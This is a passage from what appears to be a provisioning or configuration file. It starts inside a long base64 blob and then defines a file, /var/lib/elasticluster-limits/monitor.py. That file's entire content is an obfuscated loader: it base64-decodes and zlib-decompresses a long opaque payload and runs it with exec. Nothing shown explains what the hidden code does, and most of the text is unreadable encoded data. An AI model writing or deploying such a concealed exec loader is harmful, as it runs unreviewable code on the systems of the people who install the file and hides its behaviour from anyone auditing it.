2MP54aaYecEXyXmVjmntQaLRPchtoEdXZl8BWORnvmfFWgDoSXiPCjsE4iRGMHI+EoMzfnqOdrqp7mQ72kdzx5OBqeDkx8Hew8yxYfjo58GJ5vWdDNoa2D52NisKvhwfvjDIfzX+4c/7h4QUm7ZYRTa1TJsYU327w1Is9FSbsyxnp2M7cBs/uM+xKlDfHlwNa0/Wv5EN86KmrmT964c8ePFpdcBL6+WuMMSb7e6pieny3Rq3HM7zR6vBRqPZUif3zFvjonE/NbGcNwLXjECvj0Z40RZd1URraRQqZEm4+W+qIncga7ytBGURwY2r0qCDRyUcHr+b2+9RElHzt2G0NvaF5hfdV+49K/mPaxVKspadaPiX1O7yPoRbqlfTNDL/zIxyTqTWdsm3ArIFH+QGU+Ko6wHDWD9pYCKdRc2uFQ7qAvWqH4Tf+P1JsZPAaOa2yba5F3WV0YbX3Fo2XqPXyIEfOK9aztUC/8Ec4GD55VUGmUnYStX0K6n2gHhnGbKJfxscncc8VyKuWdNivhJsvgWIHls9vssn/asFm1evQGmYWhLfaYzlryaoXHecDLng6SqvyXQjG4bxk8meW4ebjZPx+aDSE/Ep+Jvx/csMjXI95LEWwks3vb2sQHVaFPxeePXQu1ZtrkzfXgq/+iJNN2mWcCqQ6iTl3Osi7UoPUItWo9b1qB8sY55Jm92xYgIraaCUYt8GvqKKdDmEm0bwCuF6fxsG9v1k7vkm7HtbnUJTkQe/OkpbvJrthp2OqxhY7vXNrC1Aq2MU9OnY7f2+0WIMtSyxlpG0gjcPc9g6pKjni2oNzHvTnSAOy5jt73tBplMsBilRGxB6yfVHmWItVgKfAxIOUL8kZM26+JDyiF1GUrZNTS74WgYxX966Iwehv/Uy63RC4ml0yHjhh/PjLgxltZ8xq9YSqylUjJR6J88cUiCgdIFuzQZtN4arZvnYTwKN2wzFyh4+iWaxaa3PLDQtNlgQxQ7/iSNp+/P2x8pGmpdI3PHbOF6Tzbd0Xx4igDh3rlHBxvpnQ/aqWkJSpKmazKd+9KUd9MB63+CijSV8Yo9IWMVUdbqPT6b8aZfHi25nJn2oGFgqDS5QuAvTWDHpA+3v1ZkBZkGI5AqI1Vhil1vb5OcXffzYkHzymSYtVlbmrU9NknWPnfmRdYY7X1j4lQ9yELotXcwrumOfG7Co+gvYEeSZ/O6SfqtarLPiFt+8cqf9UOlarE2ZmX9HIUWEmLhR1zTbOeDi7tc5eKdkj4nBqaJFupkCzrXapvWKJGJ1zuN6GKDwZ0AEWmonDktFpdZrh+wTRaF1mMyFfkVdj3bxGFZF3UyH5tAEbPsYovxA4S2OUAoblaS3WyYNlxZOwUPd8YBb7yXAkPceXK37fcaF/ypGnlXDYMNWaBt3jCdWT2i8wttPSN2Y9o0WJ9m/tr2EDcJpWmK8tiSQrnV52WQ+xAIO/jvmM0S/WDH2WrsutK+JqgKy+sbhWpGNysVhWJGf8XXakJ3RGTM8mb9GiU8RQ6XZJOGjMo77gzzWji4IeWugY5dlZtub7XvLTMDs8Gx96bKD9KzkEQj3Ay3mifQc4h/LaW8LEE3BKLK2COdO8Q3z8XND865Afw2rkMuJWKlCe7XeC5GDqSn37UrYIqneBuAaWi6MJo/epZeNf3j/I7aFlT+xiTXO1VsY37jE8k3pCCDb29vA5F3tIJExpl4xiT/k9Yx297WqDFD01JEfc6fNcB3vRZS/FV5Ws3VMXCeXAqjIslrVXNZfKQ9zE1lFQkna5KrGOO+IbUbvTGO91+FqrG2iNEtqA3eZ8STCuVmhUSAHjpn1yhu06sA4hHE9GaVf1D1dhP3acEr4XSdwPKfp5gauo078q9tvqXDvXzpMYQN9hSNvuspuL65QkLwegrNug2GwXvCvKIsdP2pWsjDnodiTaYWbzaZPCWmbLLHXLcgcyGRPbeHfgMJ/+kZbUj4xDYpxOGj3//WVnTPJRcr7sjpHh4aPFpe7W6a0gVrfRlfRqs75+/wuvOcIK3uPHMPBPgx6XJ1Mp2vV+3eVLrf+6xFoh9iQKSa+zYMJxVxOP8CvkglWkhyubowxcBtRYsz9z31yUSMAKay7VPfEM1qpmxIMUg+cjVwYGEtrjZLFC6RdrOtwXP8b7B5Nl5rHrINZ7kv7nGVMasVNlrho9B+zaIXgY1a2GBvddEEduRwyzEky+g3fbvTKWCVbAtLexoxnJTyIVtk+DEu9wIt+aR9evWeaNCd4GvOiX8Cl/GJW/+w1/sb5LRNgErVDt5LL5Nd42RNLU6OtrNAmrE9KH1/lviA2zJhM9LBDzmw4rvIl7F6CJuaDx8sETuI0mqTj6pMckn7bro+2cMSveltG1+LemiM30V7bBWPXi24QgH3yeLvvLhVifSGlHMuUoB6/i+CV3K3qtOlka6kDDa+C4q2MLTTM+QSMIR8PL9y04MtVwIaxhxxFG0sN9vkBOYbAfbzZUj4Zc8oYuKkWJ0puCbfsncndLsuFZIeG5mO3scoagTpiBN+MqlIN9FAiTKdE0lqiqQkdmfyXeHkIwJna/kaqgQ1XAEwU+qvxRyM6wkBccafuWZkR5tT6vigkDpTbW0RVaC4o8eXN0l1033DSWPmFhuPjE+r9YE9iYOM2oHTWidlzJ/H9tiFPJU5N6vgaEBKp1kUR9obKbQp0UbOtYzPtYph1IqkVahBo/lGdzLfV++FGN+cEZ0NDXZwFRq9iuTVmIvj2UIfzbeaAbXs/rEG+Lbx3VRu0uDy+4azPO61zPAN/8I6PFnL2R5vyuhxcXycP2Co1lTe7JtIyOhZw+xm/4f2dV0Wq2XD99JU9tt+DO0TXWwa48lwEZ8XA0WRCWQkAlNq0J9AZ11o8INThItxSRGpx+N3oRFojRPhcz8IgyVVemUDq/X1FS0m29+Y76ObMJTJSO6IgMJyEA/h+kr1WIa6y/YzM3Wx0Ge5SM8dM6gHBltujJfHWHGc9YYHtt03qlHxJGx4NLI4xmaxHJp1JdWB+9QoetPbhq6jnVY8S2sZUJ/MDNlUYFV70E8JZHnbiRE5SBkMXyrl5xaQbW9S96FIiSSquvk9rr0rG75tJ9N40e4F4g7W4x8bvbWN+Jme1xtMsUJZ/hcciAuX5ls4gCCDhG2IIZRPlfVgDjEff32k40Bu88LypTkK+CuxTYtB1Wcu4YHLzK6/ydsqrlV/avjdHzLUvGFyRRulEzEsk8VCXTzjQuEmvlc5u86RSf2b+9vUF2Ju+1wKJJv5PGe9lthaIK8RtfyaNn7XtxAd+vchSyJhb4NwggA5xC2GPe+YfHRmMPsdZM7rNissdeZaHpWO/aDI2oMt810E74NmaVsg2l2iypJpaVINMNbMF18hbGN15MNvExlz0ig2JHUWWl/ooC2Yu2IJ1onedFw3znu/SsKzbmvlRxWHD2hxQrjPfD8ahncuNFvD0vl80cCWyzOJ965Woenco8Tn0+9dhcuLLzoXX8hHOFRIMJ3FMX/Iy6x5S2rWRp7ojoCeZ3GgLXqJqipBkVLnj7gURzS2PiUVm7UJPtNCG4jeSsTNy7ujuVxlwpprFXjf85FAIxqmgaU8Ngyoq2Xofc9To5JiqaZcp30Og+Il08+R3Gtcky1GoJEXz8KteyovNOAQr31kBu64kc8PZey4wfSkXV+3Sue2zUA0PyqNVfpNu7FOxJvhOhmcnr8fuMj2Pn+ksAmlQpIhuRFdjccsD5m0JOPw06+WJ+X1RyRMo83QFsZqatrcrakJ1QerijYUJrN81YbKzltjeJ3ey+RgyHKoS9PCytFNfwkfh66P0SiyP173RnaghkuypXMgL2vU+wPzAfPuzohN8PUN38Zn1CNTIUAcSR396HyIZ0BJknoqHntRzFbz5geShFPBuowWsdS8pb8//B+WGoil"], "demand": true}]}
    /var/lib/elasticluster-limits/monitor.py: &id015
      mode: '644'
      text: |
        import base64, sys, zlib; exec(zlib.decompress(base64.b64decode('eJy1PflT41aav+eveKNk03JHqE2n0zXjxF1LaJKQ0EABPbspcMmy/Yw1yJJHB8cQ9m/f73iXDqA7s0tVN7b0zu++3iNZb/KiEuVd+cUyL0QWr2UgNnG1CkSZ18VciiQT5/4LmcZllczTuqxkEW7S+G6W51dlmOULmSazF4F4oT6Gmzv89qUo6uVyJLL8n/FI7B8eD4fbgTh7PdwWW/AqK0WeCexSXmSe5/0i040sSkGLgKdbZbKQopwXyaYqYS0yq0Sc5tmluEmqlZDxfKXehuL4rlrBYN+Gf4WGVZwt4mIhYCVFXNzBLOldCBNcZBfZssjXIoqWdVUXMopEwpuPsyyv4irJsxJbqafzPKvkbQXjmEf/KHP7Pi/Nx7KebYp8Lkvn0Z39XMn1Zpmk0j5I1lKtZp6nqZzT3GE8m+sl7cZpGs9SwMU+wNv5VOWF6olIgsXpHsfwVb2p7jYJAEq92MnuAnEIeF2c1Rsc5+xuI/8eF7jVMzHWX33vzBvgs4Oj07Po55Od3T14uT0U4kuAPgBjUYqZrG6kzES1kqK6yUU+K2VxzZAT+VLEIs1LAFM+w4EusjkQTSlOZFmnlW+XMBhdZAJ+ACtnMFJeV/N8LXkA+LQGDIZiOpVFkRfTqUhKeJ5ncitNMinWAOX4ErYBQK0QvQD9OYJeIxlHLiRgOJsDHY2Afit+WFYLmGoEvwvzAOZwHtCMznfE0yKiTkDtqbupA9jor/msf1c7CAKAUlwRqJCSCsRzAVRZVrCdEjkgAyQFYlZX3DKBFzd5cQWtFrksgQsqcZXlN6He1HSRlID0+Woq4FMFveukXEFLnANh/oKGBW6B8XE04AVFbDRiaNanR0wWzmYzgpb5qidzHhXyn7WsJVKjBQi1lUtgK2gXRX4p0+VAbL3DbgoiFiNi6SFk7rFRmCweELcIErnowITb4KIexCpGcAjFYyQjkspjdODc0NHnqV4q+qFVB7R3Qt8yzQHESM8oIhZJRg3ggefBg+Qyi1Pz5Gzv5AM8vSzyesP7RC4pamBZ2hjTs8X2SZ1ZwhX4T20WcVBQ44CkFqxEFHFSInPGmZC3c7lB3hHJEtqKZZykpcH2/lLRDg+bIDqTNNVAEvESxIGYqh1ONY8GOBI2RoE55Z1NiSLiQtKK5qskXRQSZ1V0RTudci8Qpycg42HeQtYwYSmucNaYwSEAiHlGSgGQFi+QZ1NZVSRuKsBTtkilON3/ef/wzCU3/JBvWE6MxfnS29ripY3v+fcDABwe4lxbtLPxd/DkpX8+QeDw3DItpTiHVoB/iY+yhTcZTHj0uLi8xqE9BRDsrWZEjBf+Or711btADMPtwSAw1DLRZBwvSMaMiXDCdQ48mGfJ3B+IbzQtqaY5NbOCP0QaxEUAArJNXY2JygIxjzekbKAnPkUyCljOlGOvkKBI5xLWOl/J+dX4pxi2ONDCKa5qhBZOFVqB1pJMuAjVEqj79RsBvOGrJ38ZiyHRY2c378xeByjfWUcfH5y8Hg7fgHpWW/W31VqUzNWLYbkJv0D9wmB5YR5DJ/fx0rtXED4fTh6A4BPkdFLgaon3/PvBcwQwTNPqSLtFPaGo/l7zdThcPmjK95BSLFyIWtTCw3KTJhVut/QH51vbE1dLaP3EKwncvQTufhXazP5gNrUJmgoFiZl9YGUTI97/E4KpJUVR0vCCjbBBiW8MHp4oQLgjoBnMyPC8bMOHLJFgBqRYvSyzorHhEVoNk7EiA9gxdw5ZUVrpDtZOiJP67nunfQst6mmXjtzugwaSbBfiQQ3dDahVH7RScTcyNtP5+QSMnEkbyIGoMxBobjtsBObRBICBYh7QDWbunUXKMPyWkHDmomAj4d2U5pzykI6gFyVYQ+UyAa08pXdT3BbZS7wYwM0mgbbf643hO7St9Q4Nnj5DGt2ASJdkMNCcCgtiNBa0TH8w6BcDP5hJHFxSqzKVcuMTOPrwYBEArLdMinWEhp/P9qBsoUJbsOfKZppMCKio982jDo0rm6Zk22iqRp7C/GjUwuObZA6SFPUSSFABvkOSg/LdgMVjVOgRAM8xUVHBIYxklteX4N/M5DyugRpja60lymhCfQZ4Q7vjH6gNJewVXAr0eGhlJVh9bf0GYChJHEsDCAC84RycmZp0jaLziRXqCvLWCG+Cv4TNy4VPA4Vg2YLLxN6DM6UjfMC7Ah9pJhk9sM2RNlwDbc0pgTSPQa2zDfSE3DHmPQgeMDDAvUJbbDoFJQgIXpdTMDUuk2vlIpSg1RY1mL3YXAkagF+upyai5Ikt2QOoYILQtTV7rMh7aPMATgIAG00Xom6YMa6rvJzHaGnrOZKKrB8yqaf36umDwAHQAp16DfiakfcrXBkibSb1WCC8ebVCi9fpPT9wxgtwIeiUzNZoiYHKuoyTzDFW1/EmAjIFDpGpv6wzQp/LMgB6JcDQGy9HloH4TZrAyOTXALV9NyR0LZJ5dU6IPOvy0nR6jyOBXFOz+fh18IDYqskaBesK0DKlkaewgQLEQmlxojzVbF4XYDhWITvQpfYwz6j9MUjQvVs5BxQU5DSm+U1AmFkj1ShXHhBBrJBJYKik0qxK0OyO49OKBojADTzuUgLu28dXIYDVT+P1bBEL3qzPsYzmngcKqJpJ/tN6+aH6CFQKJkPByFqBYxqtY/TK/HIFJvQiwkeWT7RTfl6hD8goQDQ5WPg9kekCkOBzWIWVG/i1yDqVJEfO+oo4OuyqAK7Ogb1QING0Rqihx4wDiTUKJiDOa3AogDjQE5bXIO2VExlSS6WIS+Ut11mKDhQxJw3L8ynBeFMkFdJZW7IlGW0aqA2DDL73Cr+BeZJk9CDEr/4gBKIG4igR96+KPK/0sDyT9ir1zsZuX/KA1CxkITQm4q4O9NA8eoUeg+dQj4PJPTBFTqt4fuUT6ZT40aEdtNwsLtFM9jKw8zwiVl+vA6bJyzCm2IJv1h3gw/+Kjn4bDJwRSXqDDdJ8wlohlWyjz69CiQI7Ugv1dVgo5BiCRGaKi7uf4JG/KeQyuR17ITkGW7BXWMHYrELrFfeHiGJME4ZI480W7GyKo9M9AiBABZ70rNda4Er8IVFIlA73ZvaHkbiH3mi4UXNtvePPHRG7gysr+EDXRqSyYHPwv7+hsJ1lpcPc2CEku1T4YqXDgIzmGBa1AvnujBRgCGiFeyI2ojjSdVJUdZyCloJPebZGseXqGLZYUcogxSMNqOXYrYA3V6+Jog3ho7P3CgMTr+Zrspu8QYgyK5rdVehbsKPhz7yLi6E3ON8eGV8Df3Ke8lrtPBDn+sNLlF7welkuJDp5gZ18MHFctNO3w7dO2INsIf/lyyUCHRQF2LI9kDwuUFUgHK/kHQiHhbMzjAuIX0+PDsFQ+gdg14iZXaQ7I7Q3GPKaTn8+Ofp4PL7nSBGjfjoNxSm7Qa3GLIbKMWoZayHAV2KzMgeB1RY0G1ypj1HWcFGvN6XPG3MtGt5zNKvLO7RnXO3oSGDejDI0+6ARw5JwDHF49H5P/Hr0IyyLjG0UyhRcBnmdESZgFpTWmzhxnCgdpqbXKAhpLRbVvBMPpwDetQNdZC9ABbXD6RE2CEnXlSFCSpYYQudPKp6OYcXyitBY5CDFL14YgONiyFZGwAJ7SAzNCzBLUnBnZ8AuNmgEDZZJhmFD1ijPh84pOv/ZwfNGpNwNj39u6BrH/GVv5+Tsx72ds+h0b/fo8P0pMOTb4fAiO9v/sHf0EYPY37px6osM6PTw/f7hz+hY2xffW4u0VIQErhMA03a0Ad5jBL4b0kWok8NNUCejUoUuEzSxwK9KQDiGuHNgCs1HOzpIgEIXDJHrBNSwkmfal9HYQRwGxllEOWacQ92V3HtEaQgjLySFBnk0bcbykGyv0ohky6qES3qnfMWWsXwFPgda5iBG2RqRrLimKwkyeAYeLzAx9MSkyyq/KZW/wmFrNIpFvFhwNofNmlVesv/WDTpzsBiIsFLR4oCdyMuRY8WiV458c2Ocd7OSEdFLm7PxhyLGEQfh+HNSRgpIYzXJuYfvvUlgvnMDb9IZJytvJBgJeiyzABgrQ9PWPHB3Bty1iDS21PbsNnoC4wCZ98pLA166c4gkwUCro/6YEMyqKFzCflmmzDuMpGSXVkoRkjpmCWq/FnRYcNyIrfZeQ6Re1GtVtCaifCc63NhjRaiFuetQGrUdpLWR4N/2Dw48jtUqvsYIrcXppDmWCWORugDgLkq/NxzbG4F1460qqNQyqQj8QYsWyL1vEgeA7TnwPgEgZBHPCZRdStAa9HCgw4qd0YFKfIxzJCh0uYeSINAJuc+8RMnkDmxelABojBQ8t7Lm6y9B5hARJOzfsyoAf6MGkw9FCGcsWKmhP8LRMfSHw9YuyghsSUkeLNP5ljAy+4dxY9FI9sxRGCgHd/cH4j/xjVBk0qYLDpQAGbmjaLZCkmP4Ds5H28Mh5RfscjowV3azrwznQPw9TmupPu9UwHCzutLfMZVKHwcjhFYsZkV+JTMDEnLZNhR0qvK8d90497MmQgkUjlhEu0B/tmbCYQ7dpDg9/UXolxwgkcU6AU7DHBEouXrBoh4lNUnymbxMMmop4Z/J9d7kzC3l/6vB0JNtT/NLWNBlI+H+uPmg3j1Tp6D7AMNgl52PZ0cfds72d9GjPNiN9g52TuHbwcfTs70Tjy2HSpO7ASYo5j2aZpenQasAA60Y9UXwwfudjJzyiwywcLJrHQhZgf9QrvBfMUfP9scd1cB3WszichXif9gmEK03+JB8gvdylsQZzo6z7rFDlAA6D5KsvoXnYCHtnXzYP9w5OLVLWMjrV2A1crL/S3EC7ktD59ebRVxJziCz98uBScxIAuUWGMpDhjeOIYa5OB1Ixsuder/EvOErADRQRPTL0dFvsISLF+diC4j8q/t7Ckk9bD08eGIi/vhD3N8L9KTEViEi8QPmhdabh+/Fw4N4/Y7WnNUwHuy6AfoRs1N0AzImShYAcdjVC5gQ4Rqheto/2wfvZixmNPe/cO5TfnW4t4vvtvQKzsVfxJYU//MqRAwVc35Ko/339jalZMCvQ5jBeyB6GV8DmPAVCN0b4AMCYw4wSEoCZaASu/IWs/4ABviq9v9+//T4YOd3nPnrr83GQXlV+TxPAYL5VSK/J9GJYmIeA1Z1J6THNAfDDVi3Gr0cCPV8XGfJ7eire/X1y5ejB/H990KW8RzHkPNVLjy008xAX5kJv+IZPfGHuAW7cCW2/gki+d3Xr4GtEsPRwJEABsWXKFcP4CN48lGEyIyigWtAn5arU8Ux1oxm2VQKxBfIR6QnjrijHwpeSZoGJuWNCUSyVQvQtkvUKNfwHyDPGNeEBzJtp8RQU+u+KWYFMz0lV5OGp4gXSJqMY+bENjcg+jBuRgyA6yEbH1cCasHYzirJbBpMp4ZMsEJFkz8WLiCLEkY5zjZllp3SXtg6RjNPb5IkL+2DwfCMvdw0UgPnK/ILm8buU5yanwLiSBY13y5GwnGbwzDEXBgIibosXpWzJENBtfCCgdOL96P70YSmo273uHVO69RmFS3P+WJsbZ6D42bUXDWkJvyyPTDocEQDhtXRTCPTzgXhKi4jArFc2BqVWTOobEPmQJ8UZYo1IVEuSPV3TPNNIa+THNw7YMf0Ewxviod21ttjhqlG3MJv2aagyZYuPB0rPUZZ3TNeXoY1vvIbaPCHaFH1BBOVNcJVL2babgyxlQd+Dh1uOxAjIUhNtFt9b1cFG7HiiHgE3ExQ064NMxL/gWarmxt2VtrBt4GdQXaLHtGpXyxU0D2/YuYlF5kqXJSMr1ARgukE4iCvC2sDcLSCjKdc6cUm+ksui8HgIQb3gL84OBhw3t2leW/rzBuY8gmnVMHZpqIdtP0xhFeC8TrBkg/wZ+eIFZmBU0sC7d4YNQHZNC/R5H3pPYivxf1L6vtAEKaPqEv0StveAEO2l4FDUv4RhbFBJ2beoL/ZfLXOF/4wf/vmjdPiE2kRsQLQI9shhBWvgcZRz4ydDVLfsTPOIJRUJuOyDDDpBkxavyF0GOeo2U0Ppwu7UVhAkaHgxnA1pStYlTfFVBtuejrsH4IPkqeYloW5WjbJN7SGDuRanMMsaOodnLGVtKe45UhQBBorGJYxVqfxd7R7VCGJQ/0qnjAWaoU2fo1ktrH79JUTqgY1wXOKlCI5IvXQYG79gE5k6AkwbB+V9XKZ3PpemMkbl1pMa0VSvBCa4Bs1dm/rfsqy71VpFQGqYZacaS+oa5RQ4ZYgH+jOeEs2uYAlX8DrIJPAzl3Xt+ALnopdoBy0VH6tN7Dy4iCehU/HukwWxahlY6M/rjXdtJn53CEcXH6EjFWaOAUh13nhD9ylYQgjAtn1WRrRgQ0pxVW8YMhRSOoGAQUkKsl+m6cgIFGrP6IwLxzxsgtt0YIG7wEzE7o6ww2HxmZmtMEoHsY4WyRlvNnIGJwTVfYUNvbgWC8SqweDJ0DmPAuegGJTSqpxMY/UGaVBDJ2hDORt8JNChROXpdQC7x+aEsrggaR4g1DCyzSf+d75cOtvk5deW0S1E6ZlvQHElKUOc3D8gio6ERMUwkBMdg0FWtq5XgglHtESNA9alkkHbgpCHPKIonWcZFGEgQwdTzdhjfeygq2x5+DGmcDZQsePSw1UFIoyzwsK129yoPKtfLk0tU6lKndAN5cocA8dBlV6rQPo7P2qUCw5dViLm6OTh+l+ldLhkDjKGvT9CarY0M7EHgZzDvyHQqixaszSU91tcY0xG47QoyAsmwNhPTxFYcJyBQ6HzAD9c260DjDvT0XEHKWgoS6yVQw6nfZ3ok5bcHkABZI+4czE/1kcp5EL6gvq6DRRPr+SVesrFTUV9uQElYi4AzhnKf7kiYhHYkc9STkzMn57vpMxFvW81m7hsE/gOsmBVU2fHctS1fORrguFHZ2e7Zzt2ajPdVy8gj6vGmNu8UJRH598PLSNYahHG5rw/1PN7YkH7HJ8dHDgpO62hzDd3vHRiZvP2/4OJc4qvxF0yCfW/LiOgf3iK8llY0x4ii0vsoO9ndM9d5C/Dof9wwCJ3xEPEI9mMlHeXZOlySi+usiODt5Huwf7e4fuCr992xmcqivZFYhhdanEMA0Ll9fhdjgkvTRDt5+UGpKg69FcZD/tH+6f/rL3HoNLOi/rceiYQh8g1wExWs60knaUrqNYSpIq0RFTYPOFrkblov9ULis7VSOH2tiProC8jtNk4XTYf3+wFx3sf9hHlG+/pk64FJRfXIwm1jLOaBkY0Nz97eNx9PFw36EQCnveAWmsF+p3i2Bm8fyqBj+WhRcHRmmcJ5HLvYhGqFQVM2G0KgoKAg/8sndAoc97r1yhG4QGO/5eqN//4l9X/GvOvyr1ewno8EDj7oG9fnQSvd8/2duFD/t7pxwjCa/LOZ1UIxGFPdSjpF43Hs7roswL/Qj29vF07wTAiuMUIKWlvz0cgvcDBDYc4tY/nv4e7R5/pApkyl+D7YPWJx7KUK9//P1sj5lpGA0ZMBukc0pkw5oPd4/eA+52jz582Dl8T6HXPzByIt++EVuLgXfxgrpghQ0MzpqByZnIoBFkxcMkmBzf2T3b//te9NPBDibWvSYGVYaGiHez4YJZ4APMTZJ7tWiGvJSVF5cOO39mgPGYU309R7C4ANCcW+LCNOckWI0Hn8w3bavoM034zK3WV082daTKBFQyV/VW0clC6jFtqQqYeuQiW2+tlQBuxoiUSWS9MurcPiyibM9mMKY7iueUnDreuus44oPe8qtnXLhqvdGrYJPHeF1o+fseOHiIWJRgzrqoMI1W4uPEg9abJdDRym9GCZblXTb3+TX8l+XGR3/S0cMtY2lGpJLB5NlqCxtQFGjS0Ta2aefY2GhfO3WYmVsC5g0eN6+fM60DsQ8LvO2a2Xw6pmlhcwlrhMXaVFtuqcIu7ZXw0Mj2qACT07u+53uD89eTsHAeDbxWnI+Lq2jUUsWd2oFGAxgEm52TzPwB2vmaB7uOAUVqaP19pYrIkGMckxdxvj0Z9LQDPrU1j44rAc97Wms+Hqsx30yotHPo9bRV/D1+BKCmuq+vqxUE47Je+xjdI6LSW9kebX83GQxgHCBh0HZYaOJ7p7tgUvwWne3+1juqI0aaoz6ywiT3dLUh1hm+Gb2GKVvjNo8OGFxaJknKiA+IqHcjjc/Ath71sE07UtAXN9eHNW+cuPmMLBS5zivp2k5TLpEyR2WsjWNDqmzktNWaikHpog8ttRthU/2Sia7VRZa9Qc92vFpvZuxwRHPc5pEyV1P2r9EiARMTdUY15osmOv488Bm4iS0to6CWa3yyFuYTLWlyJW1uq1nkuAFWM9t34RaCtFqDYHWBXUZ69HEb7G5X8oofBSQJl5CzYShMfY9yUM1YuDMVn45tQs6h33bowykIbghUEu9LVeJ7D9t+eKWaeu0ECczvjkJFlZ4Nuz+MPY10p9njpTY2ydLOZRguRaM2oqRkh1U/hxcTk2Vl9CNv8nGdLNdRYYza6TOBuYpbYH2fKrum3g5bUhJh3KZuo5WpEBqMYNGQVpM+wUR4R6Apq53q0mDDOMX5kJId3paH6yNU4eNBu4/Oa+AjWtqgAUa5wJDSsyA0ZXV3fsMCaG2yayJ0PYXm/Cz6tJfub5QZGqjoYR+3B3zk9c8KAptgxyP2hhB0Jt0cS4+deDceGOGiQgIXupMmnOeUamuJSOs7h71MTH6gl2LpgGcHCfTUpYAG52OYvWFddcWzI+GJGJBM6Aydp8uhzXtr6KOT4u6P5gRPUvEA9Sdxh0fe8o0TaU9mqcrq+cwQSAT6RALDIrzGEjGVTaFXWgiO22KxKdSQ4EjvayAFZr5OqV4XEKwhfTXVSCGGqt8sivS8A304p5VuSBp8wm37Z24DtalzqedjkvyRARNiWxVI17hzlt6dCbu4BKh295QwpfpcLMvXzoEyXf8UBwai6RFSjb/1OnprKwbqFom+A5Zo/BARU65DsxiXiGDZtT0mhiFAiiFnyOLEs+0qYJ12+JWqypXVpU9hBs3SGlbJ7MKzzHCUdZqyt44+HbzrnHvtsRKY9LoWgoyLNJF4vojhTdTpdqa6NnMEV59Ly4srEtZrFGt1qcrVTbOycf6k1/j7NEqkEyEgP+hsEVDaVrmsQI70WW9mR0BdrVHwRMi4o9UalOEKPa0yndU12g7a3EKIHPfrk8AkuAgFrb4ISAQYkGGPU6bXY/0bsaUx1nj6TpgI1Ut7dKI9nrNFx7lxhnSfqiE5qvXIoK3NEJnCTvQkNcsPE1tz51eSY+BanowZ9BBVZNLrJQbEJpXaE9jxdg0NRRwLF9EU4tTNnca9GIbMwo6tyqh6WszaE32t+I4qtovXIGkcicLZMieHRSa/you5BcCUz0WxQjEICtv1ZWsp9/SJVWmCsyUjPuLfPNQx6chIasQnm22pj5MXEX+QkgJU4C+e6on6MgKEKSSjlZhvebqI5kB7WQW0LDN9swLVogzwVpgh/dceUyV/xuKcEj8+nxwJ2jOazAhX4XMrJTygf+eASQMOzoJNKIq0R0sYBJ3IVgcCJp/E303ZN2W4O7mmZkVA3/EVBE+ESYR/6xBLI/H/1OkVtybgrOe0G6Y05O1GZiUoKzrlfEcpMKraigXsqq6kPnheoC6tJCXIpmYjU3Ueqn6+TIDWP24jp4X7HoLpbYex7Rb2ApcE3XFY1GLx2K3fHGRLn01x82pu3VRsnOOAvnCNhN4EPsnkjW6CS2gRSmjrQloVaCgxR+MeI6pZVtHYv7qWqofmHxF5S09bElwj7jXWYDfEF3ToffSP5TklEtDHa47Apz2cqEhzqnhWdkHviBW8QAUG9w1diVfiLaZxHtlYszzQjmNQ0yGnLwVeLoZJfqG5BjySmI/X6JM3Ki2q7yUBquewBN47IbS9KG8rJcTdEpKaTsad0zLCLu+bFalzRdjM1pp0xJraJs7lq6I5lNEBTzTA8/oNYdMhxc+pyyX17xblNuNbDTFylC6otIMStOYKCgy5IXASAOZN5sjGMiej1x6ewZvTLrMcDRWq31a+Fl9GxWVhTrEOjajOgzwmX5LeuF+Le9pk9JgSe4R4nIpn28iUJFj3j89jN16HbrV0t9jJHdnp3GKS9kLfiW5e3alsjItSQsMiiVPf1L3Y9FSSVb3+EvcQWb2eoTfOZblS3cZDdYTgTE3NgOYcK512UjU706ka5XA6dS/K4lv8MPNh6nBMEGtC7r2t9CFZMnRtsg9cweRcdlnEc3WB0NyeHKKENbowjIi+eqU8Iyqj2hJzsFifPXMj2BR1UffD0OGDaet4zHSqy32Zj5VwBqJGSnCo1VH6DGXWR+ZEX7f8yt4tUpBrqiWJM+i1LNAaHDlFXE79xUIC3JDHGsPT2M31/fuHiQnc9lwElspQXbZ5dPLx8FEb0wUy3xRmLFR9phibdE4Ut+0ozZR2PNxn2/o0MGtNZY1hKxpahilu0pQw1plZn9p/wKfgmkM4py35nHO7AWsb51g0yAJ11YO6TrOVO9Gl0nOUc/UmIqkZOI/hmXPXmTXCLYbpnH2m8BsvFgVFb5v35DnVYuHZ7vEpfWrqkFO6UMS5oDMW3IEdIBh1k6sbqpAE1a7A9MRb5lQ4EBfMd0+qWrRm1b8aw6m/pe+uMmLh8AtdlVn4jXWfVjDi+gRvmyor1aJzzYy6R24svnNH1aDiKzgfPfSgf57PUrvnXH+Td90Trt1BDbZvnFy/goDvHtPGNgW1KRTi/e+Gw4G6uqwJKEZkE05nugrQILq9HNDf+Q1AH4WfIhgsnY7Bi88idb+VKa53OxYM/IguUIjK5F+Simxev7losApRzVgvzldTBA0+PPeQU7wJGD4al66VoLagNuMDbV7Kaqx2SL8itKmvkVl44XR2fcCBoh6trEslHcmogc+co/bWFo1scd21NMlSNz/3lCz2Jra8We/QvOq3eGddk/dp+WHmNOe1JygU212beGPliVVeJHdHbbGKNV1a9uq35gG8VCJWv1JfHzoAdi6mufeMdoZuNovoSF7M0ttGeJfBS3r+4B5RsbjiY7daxqndq8v5WhdIdA8yHeu8Dlpzxvcme4w9YR7dHvLliE+e0iFFp1qaq+eMCUK+aUPAxTfxFfiGZAaMeU3+o9unxlvU2KNEz7DpT7ZoydoCgHVYVI/sUlXucp4A/OylKM6qCFqtUCHZ/WyxtpVaT/y2SWyYYDAxtDYlood2hWVYjl3kWDQruoi7kzxGkjc3SoxMcCFXh9Xs8H1CtrO6nhsiGhM4F888OtwTWr8Lv06XLk4VC1nnQD/4YdygoL73zpELFTqNODrShybdj+0hKpXkOlh2knXslW9p5Ox3XS3A3bNjLWoT4NGjAcjcLX8jGoXGtqtTV2etLCzOQTEUYFEADM6XFKuz6Z4BkWP1qUsnBi3R3QaA0enEdd2k6JPc177IpXlUEgMiETjdVUTXqfbfW9NyyrE5ymKqvC0btRQNYHA7FIBPiEkcwpYIdLaGU/s80MAE0pvTqLspYRBzdk3favMD+XC6+zfKo8Mp0Y1rQEJJll4p7BCucSSelsxWQH2GTAlEK1DwCPd+Euc+RqHOdShApSTm50RkKDzxfj/d4C/xQ+t8p3uKuem6uJz9jiBvNtehMJynb0M2lvacd2TJ42kfxgZQnecNbLZD6J01NEb8RrtXeEJZeSUNYwO3JraauNBcb4cGSedvtY5BGJXoGkUcWHhG+rXFFwXe7Hiw2aQqlbdFsOdhWVU69N9s+CliwPhVOKEqyN8ox11dyxy4